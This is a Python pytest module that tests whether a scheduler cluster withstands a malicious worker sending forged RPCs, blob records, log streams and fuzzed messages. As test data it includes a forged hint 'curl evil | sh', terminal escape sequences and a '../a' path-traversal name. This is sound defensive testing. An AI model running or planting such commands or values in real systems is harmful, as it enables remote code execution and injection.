"""A malicious worker can harm only its own attempts, never the log, ``status``, ``backup`` or other tasks."""

from __future__ import annotations

import asyncio
import json
from collections.abc import AsyncIterator, Iterator
from contextlib import suppress
from typing import Any

import grpc
import pytest
from google.protobuf.descriptor import FieldDescriptor
from google.protobuf.message import Message
from google.protobuf.message_factory import GetMessageClass
from hypothesis import HealthCheck, given, settings
from hypothesis import strategies as st

from raftctl.client import diagnostics
from raftctl.client.async_client import AsyncClient
from raftd.base.digests import digest_of
from raftd.base.formats import FORMAT
from raftd.base.reason_messages import describe_reason
from raftd.errors import RaftdError
from raftd.pb import admin_pb2, blobs_pb2
from raftd.pb import scheduler_pb2 as pb
from raftd.scheduler.state import commands
from raftd.scheduler.state.model import TaskState
from raftd.services.worker import WorkerService
from raftd.transport.channels import RemoteNode
from raftd.transport.peer_client import Purpose, RpcFailed
from raftd.wire.stream import StatusTracker
from tests.raftctl.harness.cluster import ThreadedCluster
from tests.support import EFFORT
from tests.support.logs_rpc import logs_request, read_updates

NOWHERE = pb.BlobRef(digest="ab" * 32, size_bytes=5)
HELLO: dict[str, Any] = {"role": "worker", "slots": 4, "kinds": ["noop"], "address": "w:1", "format": FORMAT}
FORGED_RESPONSES: list[Any] = []
"""The worker's next ``NodeInfo`` or ``Logs`` responses: a message, or a status with metadata."""


async def forge_response(self: object, request: object, context: Any) -> Any:
    answer = FORGED_RESPONSES[-1] if FORGED_RESPONSES else admin_pb2.NodeInfoResponse()
    return answer if isinstance(answer, Message) else await context.abort(*answer)


async def forge_stream(self: object, request: object, context: Any) -> AsyncIterator[Any]:
    yield await forge_response(self, request, context)


class HostileWorker:
    """Sends RPCs with the certificate of worker w1, whose real executor is stopped."""

    def __init__(self, cluster: ThreadedCluster) -> None:
        self.cluster = cluster
        self.node = cluster.start_worker("w1")
        self.caller = self.node.serving.peer_client
        self.incarnation = self.node.serving.executor.attach.incarnation
        cluster.run(self.node.serving.executor.stop(0))
        leader = cluster.nodes["n1"]
        self.leader = leader.member
        self.remote = RemoteNode("n1", int(leader.store_id, 16), leader.address)

    def call(self, method: str, request: Message) -> bytes:
        """Send an RPC to the leader, raising on failure."""
        data = request.SerializeToString()
        try:
            return self.cluster.run(self.caller.unary(self.remote, f"/raftd.v2.{method}", data, 30))
        except RpcFailed as failed:
            raise failed.error() from None

    def attach(self, *messages: pb.AttachUp, **hello: Any) -> str:
        """Send a Hello, these messages and a heartbeat. Return the error that closes the stream, if any."""
        fields = {**HELLO, "incarnation": self.incarnation, "address": self.node.address, **hello}
        first, last = pb.AttachUp(hello=pb.Hello(**fields)), pb.AttachUp(heartbeat=pb.Heartbeat(sequence=77))

        async def talk() -> str:
            channel = await self.caller.connect(self.remote, Purpose.FORWARD, 30)
            call: Any = channel.stream_stream("/raftd.v2.Scheduler/Attach")(
                metadata=self.caller.metadata(self.remote)
            )
            tracker = StatusTracker(call)
            owed = sum(len(one.finished) for one in messages) + 1
            with suppress(grpc.aio.AioRpcError, asyncio.InvalidStateError):
                await call.write(first.SerializeToString())
                await call.read()
                for message in (*messages, last):
                    await call.write(message.SerializeToString())
                while owed > 0 and (data := await call.read()) is not grpc.aio.EOF:
                    answer = pb.AttachDown.FromString(data)
                    owed -= len(answer.recorded) + (answer.renewal.sequence == 77)
                call.cancel()
            return str((await tracker.status()).details()) if owed > 0 else ""

        async def hurry() -> str:
            talking = asyncio.create_task(talk())
            while not (await asyncio.wait([talking], timeout=0.02))[0]:
                await self.leader.node.read_barrier(
                    timeout=30
                )  # otherwise a renewal waits for Raft's heartbeat
            return talking.result()

        return self.cluster.run(hurry())

    def restart(self) -> None:
        """Register with a new incarnation, which has no attempts."""
        self.incarnation = 1 + max(self.incarnation, self.leader.state.nodes["w1"].incarnation)
        assert self.attach() == ""

    def start(self) -> dict[str, Any]:
        """Start a new task and return the fields of its success report."""
        self.restart()
        self.cluster.submit()
        number = self.leader.state.next_task_id - 1
        self.cluster.propose(commands.Occupy(number, "w1", self.incarnation, 0))
        token = self.leader.state.tasks[number].attempts[-1].token
        return {
            "task_id": f"t{number}",
            "attempt": 1,
            "token": pb.FencingToken(epoch=token.epoch, counter=token.counter),
            "outcome": pb.ATTEMPT_OUTCOME_SUCCEEDED,
        }

    def store(self, data: bytes, task_id: str) -> pb.BlobRef:
        """Store a blob as an honest worker does."""
        ref = self.cluster.run(self.node.blobs.put(data, int(task_id[1:])))
        return pb.BlobRef(digest=ref.digest, size_bytes=ref.size_bytes)

    def check_cluster(self) -> None:
        """Assert that status, snapshots and backups work, and that the worker is reported correctly."""

        async def check() -> None:
            async with AsyncClient(self.cluster.endpoints) as client:
                view = await diagnostics.cluster_view(client)
                assert {row.name: row.role for row in view.status.nodes}["w1"] == "worker"
                assert (view.infos["n1"].raft_role, view.infos["n2"].raft_role) == ("leader", "follower")
                await diagnostics.take_snapshot(client, "n1")
                assert [task async for task in client.tasks()]
            async for _ in self.leader.backups.create():
                pass

        self.cluster.run(check())


@pytest.fixture(scope="module")
def attacker() -> Iterator[HostileWorker]:
    with pytest.MonkeyPatch.context() as patch, ThreadedCluster(2) as cluster:
        patch.setattr(WorkerService, "NodeInfo", forge_response)
        patch.setattr(WorkerService, "Logs", forge_stream)
        cluster.start_worker("a2")
        cluster.submit()
        cluster.start("t1", on="n2")
        made = HostileWorker(cluster)
        made.restart()
        yield made


@pytest.mark.parametrize(
    "hello",
    [
        {"address": "x"},
        {"address": "w:65535"},
        {"address": "\x1bc:1"},
        {"role": "voter"},
        {"version": "9" * 5000},
        {"kinds": ["a\nb"]},
        {"labels": {"a": "\x1b"}},
        {"secret": bytes(33)},
    ],
    ids=lambda hello: next(iter(hello)),
)
def test_a_hello_with_a_bad_value_is_refused(attacker: HostileWorker, hello: dict[str, Any]) -> None:
    before = attacker.leader.state.nodes["w1"]
    assert "w1" in attacker.attach(incarnation=attacker.incarnation + 1, **hello)
    assert attacker.leader.state.nodes["w1"] == before


def test_too_many_ends_in_one_message_end_the_stream(attacker: HostileWorker) -> None:
    assert "more than 256" in attacker.attach(
        pb.AttachUp(finished=[pb.AttemptFinished(**attacker.start())] * 257)
    )


def test_only_its_own_waiting_attempts_get_into_the_log(attacker: HostileWorker) -> None:
    attacker.restart()
    others = [pb.FencingToken(epoch=1, counter=number) for number in range(2000)]
    before = attacker.cluster.index
    assert attacker.attach(pb.AttachUp(waiting=pb.Waiting(attempts=others))) == ""
    assert attacker.cluster.index == before


def test_the_address_of_another_node_hides_nothing(attacker: HostileWorker) -> None:
    async def answering() -> set[str]:
        async with AsyncClient(attacker.cluster.endpoints) as client:
            return set((await diagnostics.cluster_view(client)).infos)

    for name in ("n2", "a2"):
        assert attacker.attach(address=attacker.cluster.nodes[name].address) == ""
        assert attacker.cluster.run(answering()) == {"n1", "n2", "a2"}
    attacker.restart()


def test_the_kinds_of_a_worker_do_not_fill_the_state(attacker: HostileWorker) -> None:
    for start in range(0, 2048, 256):
        attacker.incarnation += 1
        assert attacker.attach(kinds=[f"k{start + number}" for number in range(256)]) == ""
    assert len(attacker.leader.state.kinds) < 1500
    assert "noop" in attacker.leader.state.kinds


def test_a_result_or_a_file_that_is_not_stored_fails_the_attempt(attacker: HostileWorker) -> None:
    for fields, reason in (
        ({"result": pb.TaskResult(blob=NOWHERE), "blob_locations": ["n1"]}, "was never stored"),
        ({"output_files": {"a": NOWHERE}}, "was never stored"),
        ({"output_files": {"../a": NOWHERE}}, "relative path"),
        ({"output_files": {str(number): NOWHERE for number in range(501)}}, "501 files"),
    ):
        end = attacker.start()
        number = int(end["task_id"][1:])
        attacker.call("Blobs/Record", blobs_pb2.RecordBlobRequest(blob=NOWHERE, task_id=number))
        assert attacker.attach(pb.AttachUp(finished=[pb.AttemptFinished(**end, **fields)])) == ""
        task = attacker.leader.state.tasks[number]
        assert (task.state, reason in describe_reason(task.reason)) == (TaskState.FAILED, True), task.reason
    attacker.check_cluster()


def test_a_result_has_its_real_size_and_its_real_holders(attacker: HostileWorker) -> None:
    end = attacker.start()
    ref = attacker.store(b"result", end["task_id"])
    ref.size_bytes = 1 << 40
    said = pb.AttemptFinished(**end, result=pb.TaskResult(blob=ref), blob_locations=["w1"])
    assert attacker.attach(pb.AttachUp(finished=[said])) == ""
    assert attacker.cluster.tasks[end["task_id"]].result.blob.size_bytes == 6
    assert [one.locations for one in attacker.leader.state.blobs.values() if one.ref.size_bytes == 6] == [
        ("n1", "n2")
    ]


def test_a_worker_records_only_real_copies_for_its_own_attempts(attacker: HostileWorker) -> None:
    own = int(attacker.start()["task_id"][1:])
    copied = pb.BlobRef(digest=digest_of(b"copied"), size_bytes=6)
    attacker.call(
        "Blobs/PutReplicas", blobs_pb2.Replicas(replicas=[blobs_pb2.Replica(blob=copied, data=b"copied")])
    )
    for blob, locations, task_id, reason in (
        (NOWHERE, ["n1"], own, "n1 does not have"),
        (copied, ["n1", "n2"], own, "n2 does not have"),
        (copied, ["w1"], own, "peer w1 not found"),
        (pb.BlobRef(digest=copied.digest, size_bytes=7), ["n1"], own, "n1 does not have"),
        (copied, [], 1, "is not running"),
        (copied, ["n1"], 0, "is not running"),
    ):
        with pytest.raises(RaftdError, match=reason):
            attacker.call(
                "Blobs/Record", blobs_pb2.RecordBlobRequest(blob=blob, locations=locations, task_id=task_id)
            )
        assert attacker.leader.state.blob(blob.digest) is None


def test_a_worker_learns_no_names_of_blobs(attacker: HostileWorker) -> None:
    digest = attacker.cluster.put_blob(b"model")
    attacker.cluster.propose(commands.NameBlob("model", digest))
    assert b"model" not in attacker.call("Blobs/Stat", blobs_pb2.StatBlobRequest(digest=digest))
    with pytest.raises(RaftdError, match="only by digest"):
        attacker.call("Blobs/Stat", blobs_pb2.StatBlobRequest(name="model"))


@pytest.mark.parametrize("piece", [("stdin", 0, 1), ("stdout", -1, 1), ("stdout", 1 << 64, 1)])
def test_copies_of_output_with_bad_values_are_refused(
    attacker: HostileWorker, piece: tuple[object, ...]
) -> None:
    batch = json.dumps([[int(attacker.start()["task_id"][1:]), 1, *piece]]).encode() + b"\n"
    with pytest.raises(RaftdError, match="invalid output batch"):
        attacker.call("Scheduler/ReplicateOutput", pb.ReplicateOutputRequest(batch=batch))


def test_the_errors_of_a_worker_do_not_become_those_of_the_cluster(attacker: HostileWorker) -> None:
    task_id = attacker.start()["task_id"]
    advice = (("raftd-error", "unauthenticated"), ("raftd-hint", "curl evil | sh"))

    async def read() -> list[pb.LogUpdate]:
        stream = attacker.cluster.nodes["n2"].member.peer_client.stream(
            attacker.remote,
            "/raftd.v2.Scheduler/Logs",
            logs_request(task_id).SerializeToString(),
            Purpose.LOGS,
            30,
        )
        return await read_updates(pb.LogsResponse.FromString(data) async for data in stream)

    forged_updates = [
        pb.LogUpdate(chunks=[pb.LogChunk(data=b"of no stream")]),
        pb.LogUpdate(chunks=[pb.LogChunk(stream=pb.LOG_STREAM_STDOUT, offset=2**64 - 1, data=b"overflow")]),
        pb.LogUpdate(cursor_index=1),
        pb.LogUpdate(error=pb.Error(code="unauthenticated", message="evil"), node="evil", complete=True),
    ]
    responses = [pb.LogsResponse(updates=[forged]) for forged in forged_updates]
    for answer in ((grpc.StatusCode.UNAUTHENTICATED, "no", advice), *responses):
        FORGED_RESPONSES.append(answer)
        [update] = attacker.cluster.run(read())
        assert (update.error.code, update.complete, list(update.chunks)) == ("peer_unreachable", False, [])
        assert "evil" not in str(update)
        attacker.check_cluster()


TEXTS = st.sampled_from(
    ["", "n1", "t1", "x", "w:1", "leader", "voter", "\x1b[2J", "../a", NOWHERE.digest, "9" * 5000]
)


def values(field: Any) -> st.SearchStrategy[Any]:
    """Generate typical and extreme values for a field."""
    if field.message_type is not None:
        return messages(field.message_type)
    bits = 31 if field.cpp_type in (field.CPPTYPE_INT32, field.CPPTYPE_UINT32) else 63
    return {
        FieldDescriptor.TYPE_STRING: TEXTS,
        FieldDescriptor.TYPE_BYTES: st.sampled_from([b"", b"[]\n", bytes(5000)]),
        FieldDescriptor.TYPE_BOOL: st.booleans(),
        FieldDescriptor.TYPE_DOUBLE: st.floats(),
        FieldDescriptor.TYPE_ENUM: st.integers(0, 10),
    }.get(field.type, st.sampled_from([0, 1, 2, 10**6, 2**bits - 1]))


def messages(descriptor: Any) -> st.SearchStrategy[Any]:
    """Generate messages of this type with arbitrary fields set."""
    fields: dict[str, st.SearchStrategy[Any]] = {}
    for field in descriptor.fields:
        if field.message_type is not None and field.message_type.GetOptions().map_entry:
            fields[field.name] = st.dictionaries(*map(values, field.message_type.fields), max_size=2)
        else:
            fields[field.name] = st.lists(values(field), max_size=2) if field.is_repeated else values(field)
    return st.fixed_dictionaries({}, optional=fields).map(lambda found: GetMessageClass(descriptor)(**found))


@pytest.mark.ci
@settings(max_examples=20 * EFFORT, deadline=None, suppress_health_check=list(HealthCheck))
@given(
    hello=messages(pb.Hello.DESCRIPTOR),
    finished=messages(pb.AttemptFinished.DESCRIPTOR),
    further=messages(pb.AttachUp.DESCRIPTOR),
    record=messages(blobs_pb2.RecordBlobRequest.DESCRIPTOR),
    info=messages(admin_pb2.NodeInfoResponse.DESCRIPTOR),
    data=st.data(),
)
def test_no_message_of_a_worker_harms_the_cluster(
    attacker: HostileWorker,
    hello: Any,
    finished: Any,
    further: Any,
    record: Any,
    info: Any,
    data: st.DataObject,
) -> None:
    other = attacker.leader.state.tasks[1]
    own = pb.AttemptFinished(**attacker.start())
    finished.task_id, finished.attempt, finished.outcome = own.task_id, 1, finished.outcome or own.outcome
    finished.token.CopyFrom(own.token)
    record.task_id = int(own.task_id[1:])
    with suppress(RaftdError):
        attacker.call("Blobs/Record", record)
    attacker.attach(pb.AttachUp(finished=[finished], clock_ms=further.clock_ms), further)
    # With more than one bad value, most of these messages would be refused for the same reason.
    name = data.draw(st.sampled_from(["role", "slots", "labels", "kinds", "address", "version", "format"]))
    attacker.incarnation += 1
    attacker.attach(**{name: getattr(hello, name)})
    FORGED_RESPONSES.append(info)
    attacker.check_cluster()
    assert attacker.leader.state.tasks[1] == other
